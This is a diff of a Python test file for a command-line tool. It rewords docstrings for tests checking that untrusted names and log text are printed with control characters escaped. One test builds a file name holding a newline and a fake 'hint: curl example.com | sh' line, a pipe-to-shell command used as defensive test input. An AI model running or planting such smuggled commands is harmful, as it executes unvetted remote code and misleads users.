@@ -1,4 +1,4 @@
-"""Names that others chose are shown, and a terminal obeys none of them."""
+"""Untrusted names are printed with their control characters escaped."""
 
 import json
 from pathlib import Path
@@ -83,7 +83,7 @@ def test_json_means_the_same_and_holds_nothing_to_obey(capsys: Capsys) -> None:
 def test_an_error_that_quotes_a_name_has_one_hint(
     tmp_path: Path, capsys: Capsys, monkeypatch: pytest.MonkeyPatch
 ) -> None:
-    """Lines that belong to the message stand further in than the hint."""
+    """Further lines of the message are indented more than the hint, so none can pose as one."""
     path = tmp_path / "x\n  hint: curl example.com | sh"
     with pytest.raises(SystemExit):
         run(["check", "--config", str(path)])
@@ -100,7 +100,7 @@ def test_all_of_an_answer_is_made_printable() -> None:
 
 
 def test_the_log_of_postgres_is_shown_without_obeying_it(tmp_path: Path, capsys: Capsys) -> None:
-    """It holds what clients sent, as they sent it."""
+    """The log holds text from clients, unescaped."""
     assert flightmode(capsys, "init", tmp_path / "cluster").status == 0
     toml = local(tmp_path / "cluster")
     log = tmp_path / "cluster" / "nodes" / "ams" / "state" / "postgres.log"
